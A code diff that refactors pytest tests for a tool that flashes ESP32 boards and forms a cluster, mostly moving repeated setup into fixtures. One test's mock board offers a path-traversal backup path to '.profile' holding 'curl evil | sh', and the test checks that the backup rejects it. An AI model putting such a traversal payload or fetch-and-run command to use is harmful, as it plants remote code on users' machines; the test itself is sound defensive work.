@@ -36,7 +36,7 @@ from rigs.virtual.cluster import VirtualCluster, free_port
 from tests.boards import flash_bench
 from tests.boards.flash_bench import Bench
 from tests.harness.waiting import WAIT_S
-from tests.support.cli import run_cli
+from tests.support.cli import output_of
 from tests.support.demo_cluster import DemoCluster
 
 pytestmark = [pytest.mark.slow, pytest.mark.needs("virtual boards", "images")]
@@ -62,6 +62,37 @@ def small(tmp_path):
     return path
 
 
+@pytest.fixture
+def file(tmp_path):
+    return tmp_path / "cluster.toml"
+
+
+@pytest.fixture
+def reporter():
+    return FakeReporter()
+
+
+@pytest.fixture
+def port(boards, file):
+    """The Port of a board that `file` lists as node 1."""
+    plugged = plug_in(boards, "board1")
+    entry = BoardEntry(boards.mac("board1").hex(), "node", 1, is_ready=True)
+    ClusterConfig.create("garden", [1], boards=[entry]).save(file)
+    return plugged
+
+
+def plug_in(boards, name):
+    """Start a board that has the firmware but no config, and return its Port."""
+    boards.add(name, modules=modules())
+    boards.start(name)
+    return Port(boards.port(name))
+
+
+def config_at(port):
+    with serial.SerialBoard(port.name) as board:
+        return provision.config_of(board)
+
+
 def roles(link):
     """Return {node id: role} according to the leader."""
     reading = link.read(link.wait_leader(WAIT_S), WAIT_S, part=MEMBERS)
@@ -69,13 +100,12 @@ def roles(link):
 
 
 def test_blank_boards_form_a_cluster_that_grows_and_survives_an_interrupted_update(
-    boards, tmp_path, small
+    boards, file, tmp_path, small
 ):
     """The cluster stays available. `raftnow flash` repairs a board that lost power mid-update.
 
     All of that keeps the app frozen.
     """
-    file = tmp_path / "cluster.toml"
     words = ("--all", "--image", small, "--cluster", file)
     (tmp_path / "lamp.py").write_text("async def main(cluster): print('a lamp', __file__)")
     with Bench(boards, 4, small) as bench:
@@ -90,9 +120,7 @@ def test_blank_boards_form_a_cluster_that_grows_and_survives_an_interrupted_upda
         assert not [text for text in (done.stderr, *logs) if cluster.secret.hex() in text]
         cluster.host, cluster.port = "127.0.0.1", free_port()
         cluster.save(file)
-        boards.add("collector", modules=modules())
-        boards.start("collector")
-        port = boards.port("collector")
+        port = plug_in(boards, "collector").name
         done = bench.run("flash", "--port", port, "--role", "collector", "--cluster", file)
         assert done.returncode == 0 and "raftnow: collector, UDP port" in done.stderr, done.stderr
         with serial.SerialBoard(port) as board:
@@ -127,10 +155,9 @@ def test_blank_boards_form_a_cluster_that_grows_and_survives_an_interrupted_upda
             assert len(places) > 1 and places[-1] == ".frozen"
 
 
-def test_board_with_other_firmware_is_backed_up_and_erased(boards, tmp_path, small):
+def test_board_with_other_firmware_is_backed_up_and_erased(boards, file, tmp_path, small):
     boards.add("board1", files={"/main.py": "print('a lamp')", "/lib/lamp.py": "x"}, layout="stock")
     boards.start("board1")
-    file = tmp_path / "cluster.toml"
     words = ("flash", "--all", "--image", small, "--cluster", file)
     with Bench(boards, 1, small) as bench:
         bench.loaders["board1"].flash[0x1000:0x100B] = b"what it ran"
@@ -150,8 +177,7 @@ def test_board_with_other_firmware_is_backed_up_and_erased(boards, tmp_path, sma
         assert "/lib/lamp.py" not in board.files()
 
 
-def test_official_micropython_is_restored_if_the_board_fails_to_boot(boards, tmp_path, small):
-    file = tmp_path / "cluster.toml"
+def test_official_micropython_is_restored_if_the_board_fails_to_boot(boards, file, small):
     with Bench(boards, 1, small, is_broken=True) as bench:
         done = bench.run("flash", "--all", "--image", small, "--cluster", file)
         assert done.returncode == 1 and "which has the official MicroPython again" in done.stderr
@@ -189,12 +215,10 @@ def test_wiped_board_rejoins_as_learner_and_destroy_wipes_all_boards(monkeypatch
             assert link.read(link.wait_leader(WAIT_S), WAIT_S).values["1"] == 7
             assert link.run(lambda: roles(link)[3] == LEARNER, WAIT_S)
         words = ["cluster", "destroy", "--yes", "--cluster", str(file)]
-        done = run_cli(*words, "--port", connected_ports[0].name)
-        assert (
-            done.exit_code == 1 and "nodes 2, 3, the collector still hold its data" in done.output
-        )
+        output = output_of(*words, "--port", connected_ports[0].name, code=1)
+        assert "nodes 2, 3, the collector still hold its data" in output
         monkeypatch.setattr(ports, "find", lambda: connected_ports[1:])
-        assert run_cli(*words).exit_code == 0
+        output_of(*words)
         assert not file.exists()
         for name in names:
             demo.boards.wait_for(name, "there is no raftnow-config.json")
@@ -205,8 +229,7 @@ POINTS = range(1, 25)
 
 
 @pytest.mark.parametrize("point", POINTS if os.environ.get("ALL") else [20])
-def test_a_run_that_was_killed_is_completed_by_the_next(boards, tmp_path, small, point):
-    file = tmp_path / "cluster.toml"
+def test_a_run_that_was_killed_is_completed_by_the_next(boards, file, small, point):
     words = ("flash", "--all", "--image", small, "--cluster", file)
     with Bench(boards, 1, small) as bench:
         assert bench.run(*words, kill_at=point).returncode == -9
@@ -221,8 +244,7 @@ def test_a_run_that_was_killed_is_completed_by_the_next(boards, tmp_path, small,
         assert not [path for path in board.files() if path.endswith(".new")]
 
 
-def test_image_is_remembered_for_its_board(boards, tmp_path, small):
-    file = tmp_path / "cluster.toml"
+def test_image_is_remembered_for_its_board(boards, file, small):
     words = ("flash", "--all", "--cluster", file)
     with Bench(boards, 1, small) as bench:  # its boards boot no other image
         assert bench.run(*words, "--image", small).returncode == 0
@@ -236,10 +258,9 @@ def test_image_is_remembered_for_its_board(boards, tmp_path, small):
 
 
 def test_image_that_is_not_remembered_is_replaced_only_after_a_question(monkeypatch, small):
-    kind = images.KINDS["ESP32"]
-    monkeypatch.setattr(ImageWriter, "image", lambda *_: images.get(kind, small))
+    monkeypatch.setattr(ImageWriter, "image", lambda *_: images.get(ESP32, small))
     monkeypatch.setattr(provision, "runs", lambda *_: False)
-    identity = provision.BoardIdentity("0123456789ab", "module with SPIRAM", number=kind.number)
+    identity = provision.BoardIdentity("0123456789ab", "module with SPIRAM", number=ESP32.number)
     board, reporter = SimpleNamespace(port="/dev/ttyX"), FakeReporter()
     assert not ImageWriter(NO_FILE, reporter).is_current(board, identity, {})
     assert re.search("with SPIRAM.*--image.*Replace", reporter.lines[0])
@@ -379,14 +400,15 @@ def test_board_with_two_ports_on_a_mac_is_found_once(monkeypatch):
         ("esp32", ("get_pkg_version", 6), False, "--image ESP32_GENERIC-SPIRAM-2"),
     ],
 )
-def test_psram_that_the_image_does_not_use_is_reported(monkeypatch, name, efuse, is_used, told):
+def test_psram_that_the_image_does_not_use_is_reported(
+    reporter, monkeypatch, name, efuse, is_used, told
+):
     monkeypatch.setattr(CHIP_DEFS[name], efuse[0], lambda esp: efuse[1])
     monkeypatch.setattr(chip.esptool, "reset_chip", lambda *_: None)
     monkeypatch.setattr(ImageWriter, "write", lambda *_: None)
     monkeypatch.setattr(flash, "connect", lambda port: contextlib.nullcontext())
     identity = provision.BoardIdentity("0123456789ab", "", is_ours=False, has_psram=is_used)
     monkeypatch.setattr(provision, "identify", lambda board: identity)
-    reporter = FakeReporter()
     with contextlib.closing(flash_bench.Loader(name)) as loader:
         flash.Flasher(NO_FILE, reporter)._install(Port("/dev/ttyX", loader.url), {}, True, True)
     assert re.search("^warning: .*" + told if told else "^starting", reporter.lines[-1])
@@ -418,12 +440,11 @@ def test_unresponsive_port_is_reported(monkeypatch):
         (("FileNotFoundError(2, 'The system cannot find', None, 2)",), "is it plugged in"),
     ],
 )
-def test_failure_to_open_a_port_is_explained(monkeypatch, error_args, why):
+def test_failure_to_open_a_port_is_explained(reporter, monkeypatch, error_args, why):
     def reject(*_, **__):
         raise serial.serial.SerialException(*error_args)
 
     monkeypatch.setattr(serial.serial, "serial_for_url", reject)
-    reporter = FakeReporter()
     assert not flash.Flasher(NO_FILE, reporter).run([Port("/dev/ttyUSB0")])
     assert len(reporter.lines) == 2 and why in reporter.lines[1]
 
@@ -503,9 +524,8 @@ def other_layout(mock, monkeypatch):
     board.close()
 
 
-def test_flash_erases_stale_data_of_another_layout_after_asking(other_layout, small):
+def test_flash_erases_stale_data_of_another_layout_after_asking(reporter, other_layout, small):
     port, board = other_layout
-    reporter = FakeReporter()
     ImageWriter(NO_FILE, reporter, small).write(port, board, is_saved=True)
     assert "was used for something else" in reporter.lines[0]
     assert board.holds(*images.get(ESP32, small).table)
@@ -528,7 +548,7 @@ def test_update_never_erases_a_journal(other_layout, small, monkeypatch):
 
 @pytest.mark.parametrize("is_stale", [False, True])
 def test_flash_erases_a_file_system_only_if_it_cannot_be_mounted(
-    other_layout, small, tmp_path, is_stale
+    reporter, other_layout, small, tmp_path, is_stale
 ):
     """Plain esptool leaves stale data there when it writes our image over another layout."""
     port, board = other_layout
@@ -537,7 +557,6 @@ def test_flash_erases_a_file_system_only_if_it_cannot_be_mounted(
         virtual_image.create(tmp_path / "flash", {"/main.py": "pass"})  # formatted by MicroPython
         start = partitions.JOURNAL.end
         board._write(start, (tmp_path / "flash").read_bytes()[start:][: len(STALE)])
-    reporter = FakeReporter()
     ImageWriter(NO_FILE, reporter, small).write(port, board, is_saved=False)
     assert ("has a damaged file system" in reporter.lines[0]) == is_stale
     assert board.holds(partitions.JOURNAL.address, STALE) != is_stale
@@ -546,9 +565,8 @@ def test_flash_erases_a_file_system_only_if_it_cannot_be_mounted(
 
 @pytest.mark.parametrize("has_psram", [False, True])
 def test_chip_that_is_too_small_for_the_firmware_gets_a_warning(
-    flashed_cluster, monkeypatch, has_psram
+    file, port, reporter, monkeypatch, has_psram
 ):
-    file, port = flashed_cluster
     identify, s2 = provision.identify, images.KINDS["ESP32-S2"].number
     monkeypatch.setattr(
         provision,
@@ -556,15 +574,13 @@ def test_chip_that_is_too_small_for_the_firmware_gets_a_warning(
         lambda board: identify(board)._replace(number=s2, has_psram=has_psram),
     )
     monkeypatch.setattr(ImageWriter, "is_current", lambda *_: True)
-    reporter = FakeReporter()
     flash.Flasher(file, reporter).run([port])
     warning = "warning: an ESP32-S2 without PSRAM probably has too little memory"
     assert any(line.startswith(warning) for line in reporter.lines) != has_psram
     assert ClusterConfig.load(file).boards[0].model == "ESP32-S2" + " with PSRAM" * has_psram
 
 
-def test_invalid_setting_is_rejected_before_any_board_is_provisioned(tmp_path):
-    file = tmp_path / "cluster.toml"
+def test_invalid_setting_is_rejected_before_any_board_is_provisioned(file):
     ClusterConfig.create("garden", [], settings={"led": 99}).save(file)
     before = file.read_bytes()
     board = provision.BoardIdentity("0123456789ab", "")
@@ -582,45 +598,28 @@ def test_new_clusters_get_distinct_names_and_ssids(tmp_path):
     assert mine.name != other.name and mine.ssid != other.ssid
 
 
-@pytest.fixture
-def flashed_cluster(boards, tmp_path):
-    """A cluster file that lists node 1, and the Port of that board, which runs the firmware."""
-    boards.add("board1", modules=modules())
-    boards.start("board1")
-    entry = BoardEntry(boards.mac("board1").hex(), "node", 1, is_ready=True)
-    file = tmp_path / "cluster.toml"
-    ClusterConfig.create("garden", [1], boards=[entry]).save(file)
-    return file, Port(boards.port("board1"))
-
-
-def test_node_becomes_the_collector_only_if_the_cluster_can_spare_it(flashed_cluster):
+def test_node_becomes_the_collector_only_if_the_cluster_can_spare_it(file, port, reporter):
     """A user who flashed all four boards as nodes has none left for the collector."""
-    file, port = flashed_cluster
     with pytest.raises(BoardError, match="this is node 1, and the cluster needs it"):
         flash.Flasher(file, FakeReporter(), role="collector").run([port])
     cluster = ClusterConfig.load(file)
     cluster.boards += [BoardEntry("0123456789a%d" % node, "node", node) for node in (2, 3)]
     cluster.save(file)
-    reporter = FakeReporter()
     assert flash.Flasher(file, reporter, role="collector").run([port])
     assert any("Should it leave, and become the collector?" in line for line in reporter.lines)
-    with serial.SerialBoard(port.name) as board:
-        assert provision.config_of(board)["role"] == "collector"
+    assert config_at(port)["role"] == "collector"
     listed = {(board.role, board.id) for board in ClusterConfig.load(file).boards}
     assert listed == {("node", 2), ("node", 3), ("collector", 0)}
 
 
-def test_flashing_several_nodes_as_collectors_converts_none(tmp_path):
-    file = tmp_path / "cluster.toml"
+def test_flashing_several_nodes_as_collectors_converts_none(file):
     identities = [provision.BoardIdentity("0123456789a%d" % number, "") for number in range(3)]
     flash.Flasher(file, FakeReporter())._assign(identities)
     flash.Flasher(file, FakeReporter(), role="collector")._assign(identities)
     assert [board.role for board in ClusterConfig.load(file).boards] == ["node"] * 3
 
 
-def test_cluster_is_reported_lost_only_if_no_board_remembers_it(flashed_cluster, boards):
-    file, port = flashed_cluster
-    reporter = FakeReporter()
+def test_cluster_is_reported_lost_only_if_no_board_remembers_it(boards, file, port, reporter):
     assert not flash.Flasher(file, reporter).run([port])
     assert "no board is left that remembers this cluster" in reporter.lines[-1]
     # Simulate that the node has since been admitted to the cluster.
@@ -639,8 +638,7 @@ def test_cluster_is_reported_lost_only_if_no_board_remembers_it(flashed_cluster,
         ({"name": "house"}, "belongs to cluster garden"),
     ],
 )
-def test_board_that_knows_better_than_the_cluster_file_is_not_flashed(flashed_cluster, older, why):
-    file, port = flashed_cluster
+def test_board_that_knows_better_than_the_cluster_file_is_not_flashed(file, port, older, why):
     old = ClusterConfig.load(file)
     newest = replace(old, generation=2, secret_number=1, revision=2)
     with serial.SerialBoard(port.name) as board:
@@ -656,22 +654,20 @@ def test_board_that_knows_better_than_the_cluster_file_is_not_flashed(flashed_cl
         assert flash.destroy(file, reporter, [port]) == old.boards
 
 
-def test_new_board_does_not_get_the_id_of_a_member_that_the_cluster_file_lacks():
+def test_new_board_does_not_get_the_id_of_a_member_that_the_cluster_file_lacks(reporter):
     with DemoCluster(3) as demo:
         demo.world.join(4)
         demo.cluster.boards.append(BoardEntry("0123456789ab", "collector", 0, is_ready=True))
         demo.cluster.save(demo.cluster.path)
         demo.sleep(3)
-        reporter = FakeReporter()
         flasher = flash.Flasher(demo.cluster.path, reporter)
         assert flasher._assign([provision.BoardIdentity("0123456789ac", "")]).boards[-1].id == 5
     assert "lacks node 4" in reporter.lines[-1]
 
 
 def test_flash_asks_before_it_replaces_the_frozen_libraries_of_a_pushed_app(
-    flashed_cluster, tmp_path, monkeypatch
+    file, port, tmp_path, monkeypatch
 ):
-    file, port = flashed_cluster
     modules = {"lamp": b"M1", "microdot": b"M2"}
     pushed, identify = packing.pack(modules), provision.identify
     frozen = " ".join(packing.digests(modules).values())
@@ -688,31 +684,23 @@ def test_flash_asks_before_it_replaces_the_frozen_libraries_of_a_pushed_app(
     assert "The pushed app lamp needs microdot" in reporter.lines[-2]
 
 
-def test_unprovisioned_board_is_not_an_initial_voter(flashed_cluster, boards, tmp_path):
+def test_unprovisioned_board_is_not_an_initial_voter(boards, port, tmp_path):
     """Otherwise the other nodes would wait for it forever."""
-    _, port = flashed_cluster
     with serial.SerialBoard(port.name) as board:
         board.write("/raftnow-config.json", b'{"cluster": "the neighbour\'s"}')
-    boards.add("board2", modules=modules())
-    boards.start("board2")
+    other = plug_in(boards, "board2")
     file = tmp_path / "new.toml"
     assert not flash.Flasher(file, FakeReporter(agrees=False)).run([port])
-    assert flash.Flasher(file, FakeReporter()).run([Port(boards.port("board2"))])
+    assert flash.Flasher(file, FakeReporter()).run([other])
     assert ClusterConfig.load(file).nodes == [2]
-    with serial.SerialBoard(boards.port("board2")) as board:
-        assert provision.config_of(board)["voters"] == [2]
+    assert config_at(other)["voters"] == [2]
     assert flash.Flasher(file, FakeReporter()).run([port])
-    with serial.SerialBoard(port.name) as board:
-        assert provision.config_of(board)["voters"] == []
+    assert config_at(port)["voters"] == []
 
 
-def test_concurrent_runs_create_one_cluster(boards, tmp_path):
+def test_concurrent_runs_create_one_cluster(boards, file):
     """The second run starts and finishes just before the first provisions its board."""
-    for name in ("board1", "board2"):
-        boards.add(name, modules=modules())
-        boards.start(name)
-    connected_ports = [Port(boards.port(name)) for name in ("board1", "board2")]
-    file = tmp_path / "cluster.toml"
+    connected_ports = [plug_in(boards, name) for name in ("board1", "board2")]
     run = flash.Flasher(file, FakeReporter())
     provision_one = run._provision
 
@@ -724,15 +712,11 @@ def test_concurrent_runs_create_one_cluster(boards, tmp_path):
     assert run.run(connected_ports[:1])
     cluster = ClusterConfig.load(file)
     assert [(board.id, board.is_ready) for board in cluster.boards] == [(1, True), (2, True)]
-    voters = []
-    for port in connected_ports:
-        with serial.SerialBoard(port.name) as board:
-            voters.append(provision.config_of(board)["voters"])
+    voters = [config_at(port)["voters"] for port in connected_ports]
     assert cluster.nodes == [2] and voters == [[], [2]]
 
 
-def test_brief_disconnect_does_not_mark_a_board_as_wiped(flashed_cluster, boards, monkeypatch):
-    file, port = flashed_cluster
+def test_brief_disconnect_does_not_mark_a_board_as_wiped(boards, file, port, reporter, monkeypatch):
 
     def pulled(board):
         boards.unplug("board1")
@@ -740,22 +724,18 @@ def test_brief_disconnect_does_not_mark_a_board_as_wiped(flashed_cluster, boards
 
     config_of = provision.config_of
     monkeypatch.setattr(provision, "config_of", pulled)
-    reporter = FakeReporter()
     assert not flash.Flasher(file, reporter).run([port])
     assert "is gone: plug it in again" in reporter.lines[-1]
     assert not ClusterConfig.load(file).boards[0].was_erased
 
 
-def test_board_swapped_at_a_port_is_not_provisioned_as_the_original(flashed_cluster, boards):
-    file, port = flashed_cluster
-    boards.add("board2", modules=modules())
-    boards.start("board2")
-    reporter = FakeReporter()
+def test_board_swapped_at_a_port_is_not_provisioned_as_the_original(boards, file, port, reporter):
+    other = plug_in(boards, "board2")
     run = flash.Flasher(file, reporter)
     assign = run._assign
 
     def swap(identities):
-        port.name = boards.port("board2")
+        port.name = other.name
         return assign(identities)
 
     run._assign = swap
@@ -765,18 +745,12 @@ def test_board_swapped_at_a_port_is_not_provisioned_as_the_original(flashed_clus
 
 
 def test_path_traversal_in_a_board_backup_is_rejected(tmp_path):
-    class Thief:
-        port = "/dev/ttyX"
-
-        def files(self):
-            return {"/../../../.profile": ""}
-
-        def read(self, path):
-            return b"curl evil | sh"
-
+    thief = unittest.mock.Mock(port="/dev/ttyX")
+    thief.files.return_value = {"/../../../.profile": ""}
+    thief.read.return_value = b"curl evil | sh"
     run = ImageWriter(tmp_path / "deep" / "cluster.toml", FakeReporter())
     with pytest.raises(BoardError, match="leads out of"):
-        run.save(Thief(), provision.BoardIdentity("0123456789ab", ""))
+        run.save(thief, provision.BoardIdentity("0123456789ab", ""))
     assert not [path for path in tmp_path.rglob("*") if path.is_file()]
 
 
@@ -797,8 +771,7 @@ def test_board_gets_one_full_attempt_after_a_long_wait_for_its_port(monkeypatch)
     assert serial.connect(SimpleNamespace(name="port", find_again=lambda: None)) is board
 
 
-def test_flash_sets_name_and_vote_and_keeps_them(tmp_path):
-    file = tmp_path / "cluster.toml"
+def test_flash_sets_name_and_vote_and_keeps_them(file):
     one, other = (provision.BoardIdentity("0123456789a%d" % n, "") for n in (1, 2))
     flash.Flasher(file, FakeReporter(), name="shed", vote=False)._assign([one])
     cluster = flash.Flasher(file, FakeReporter())._assign([one, other])
@@ -810,8 +783,7 @@ def test_flash_sets_name_and_vote_and_keeps_them(tmp_path):
     assert flasher._save_entry(cluster.boards[0]).nodes == [2]  # the initial voters
 
 
-def test_capacity_can_be_chosen_only_when_the_cluster_is_created(tmp_path):
-    file = tmp_path / "cluster.toml"
+def test_capacity_can_be_chosen_only_when_the_cluster_is_created(file):
     board = provision.BoardIdentity("0123456789ab", "")
     flasher = flash.Flasher(file, FakeReporter(), bytes_max=6000)
     flasher._here = {board.chip}
@@ -831,8 +803,7 @@ def test_capacity_can_be_chosen_only_when_the_cluster_is_created(tmp_path):
         (None, range(1, 22), "a cluster has 1 to 20 nodes, not 21"),
     ],
 )
-def test_flash_rejects_bad_names_and_too_many_nodes(tmp_path, name, boards, error):
-    file = tmp_path / "cluster.toml"
+def test_flash_rejects_bad_names_and_too_many_nodes(file, name, boards, error):
     first, *others = (provision.BoardIdentity("%012x" % n, "") for n in (1, *boards))
     flash.Flasher(file, FakeReporter(), name="shed")._assign([first])
     before = file.read_bytes()
